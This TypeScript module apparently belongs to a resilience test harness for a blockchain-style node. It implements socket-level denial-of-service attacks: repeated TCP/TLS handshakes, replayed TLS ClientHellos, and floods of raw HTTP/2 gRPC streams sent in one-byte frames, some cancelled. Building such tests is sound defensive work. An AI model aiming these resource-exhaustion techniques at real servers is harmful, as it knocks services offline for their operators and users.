// Attacks below the level of requests.
import { once } from 'node:events'
import { connect, type Socket } from 'node:net'
import { Duplex } from 'node:stream'
import { connect as connectTls } from 'node:tls'
import {
  type Approach,
  type Attack,
  type Connection,
  closeOf,
  dial,
  KIB,
  LISTENERS,
  type Listener,
  MIB,
  OpenCalls,
  padding,
  ROLES,
  SERVED,
  write,
  writePieces,
} from './attack.ts'

const ALL = Object.keys(LISTENERS) as Listener[]

/** Sends once on a socket. Depending on the manner, the socket then stays open or makes way for the next one. */
function singleUse(socket: Socket, { shape }: Approach, send: (request: Uint8Array) => Promise<string>): Connection {
  const closed = closeOf(socket.resume())
  return {
    closed,
    close: () => socket.destroy(),
    async send(request) {
      const outcome = await Promise.race([send(request), closed])
      if (shape.manner !== 'unread' && shape.manner !== 'incomplete') socket.destroy()
      await closed
      return { outcome: Promise.resolve(outcome), cancel() {} }
    },
  }
}

/** Completes the handshakes of TCP and TLS, and sends bytes that mean nothing. */
async function handshake(approach: Approach): Promise<Connection> {
  const socket = await dial(approach)
  return singleUse(socket, approach, async (request) => {
    await write(socket, padding(1))
    if (approach.shape.content === 'garbage') await writePieces(socket, request, approach.shape)
    return SERVED
  })
}

let clientHello: Promise<Buffer> | undefined

/** Replays one ClientHello. That costs the attacker almost nothing, and the node a key exchange and a signature. */
async function replayHello(approach: Approach): Promise<Connection> {
  const ALPNProtocols = ['h2', 'heddle/1', 'http/1.1']
  clientHello ??= new Promise((record) => connectTls({ socket: new Duplex({ read() {}, write: record }), ALPNProtocols }))
  const hello = await clientHello
  const socket = connect({ host: '127.0.0.1', port: approach.port, noDelay: true })
  await once(socket, 'connect')
  // 22 is the type of a handshake record.
  const answered = new Promise<string>((resolve) =>
    socket.once('data', ([type]: Buffer) => resolve(type === 22 ? SERVED : 'alert')),
  )
  return singleUse(socket, approach, () => writePieces(socket, hello, approach.shape).then(() => answered))
}

/** Frame types and flags of HTTP/2 (RFC 9113, section 6). */
const H2 = { DATA: 0, HEADERS: 1, RST_STREAM: 3, SETTINGS: 4, PING: 6, END_HEADERS: 4, ACK: 1 }
const PREFACE = Buffer.from('PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n')
const PATHS: Partial<Record<Listener, string>> = {
  'peer-grpc': '/gateway.Gateway/Evaluate',
  'orderer-grpc': '/orderer.AtomicBroadcast/Broadcast',
  chaincode: '/protos.ChaincodeSupport/Register',
}

function h2Frame(type: number, flags: number, stream: number, body: Uint8Array): Buffer {
  const header = Buffer.of(0, 0, 0, type, flags, 0, 0, 0, 0)
  header.writeUIntBE(body.length, 0, 3)
  header.writeUInt32BE(stream, 5)
  return Buffer.concat([header, body])
}

/**
 * Opens `callers` streams with each write, far faster than Node's client can. Each announces a message of 1 MiB, and sends the
 * request in frames of one byte.
 */
async function rawStreams(approach: Approach): Promise<Connection> {
  const { listener, shape } = approach
  const socket = await dial(approach)
  const closed = closeOf(socket)
  const fields = {
    ':method': 'POST',
    ':scheme': 'https',
    ':authority': 'node',
    ':path': PATHS[listener]!,
    'content-type': 'application/grpc',
  }
  const literal = (text: string): number[] => [text.length, ...Buffer.from(text)]
  const headers = Buffer.from(Object.entries(fields).flatMap(([name, value]) => [0, ...literal(name), ...literal(value)]))
  // The node answers a ping only if it has accepted the frames before it.
  const pong = h2Frame(H2.PING, H2.ACK, 0, padding(8))
  const calls = new OpenCalls(closed)
  if (shape.manner !== 'unread') socket.on('data', (data: Buffer) => data.includes(pong) && calls.settle(SERVED))
  socket.write(Buffer.concat([PREFACE, h2Frame(H2.SETTINGS, 0, 0, padding(0)), h2Frame(H2.SETTINGS, H2.ACK, 0, padding(0))]))
  const prefix = Buffer.alloc(5)
  prefix.writeUInt32BE(MIB, 1)
  let id = 1
  return {
    closed,
    close: () => socket.destroy(),
    async send({ length }) {
      const { outcome } = calls.add()
      const frames: Buffer[] = []
      for (let i = 0; i < shape.callers; i++, id += 2) {
        const oneByte = h2Frame(H2.DATA, 0, id, padding(1))
        frames.push(
          h2Frame(H2.HEADERS, H2.END_HEADERS, id, headers),
          h2Frame(H2.DATA, 0, id, prefix),
          Buffer.alloc(length * oneByte.length, oneByte),
        )
        if (shape.manner === 'cancel') frames.push(h2Frame(H2.RST_STREAM, 0, id, Buffer.alloc(4)))
      }
      await write(socket, Buffer.concat([...frames, h2Frame(H2.PING, 0, 0, padding(8))]))
      return { outcome, cancel() {} }
    },
  }
}

const anyone = { serves: ROLES, request: (_: unknown, bytes: number) => padding(bytes) }

export const SOCKET_ATTACKS: readonly Attack[] = [
  { name: 'handshakes', ...anyone, listeners: ALL, connect: handshake, maxBytes: MIB },
  { name: 'client-hellos', ...anyone, listeners: ALL.filter((name) => LISTENERS[name].alpn), connect: replayHello, maxBytes: 1 },
  { name: 'raw-streams', ...anyone, listeners: ALL.filter((name) => name in PATHS), connect: rawStreams, maxBytes: 4 * KIB },
]
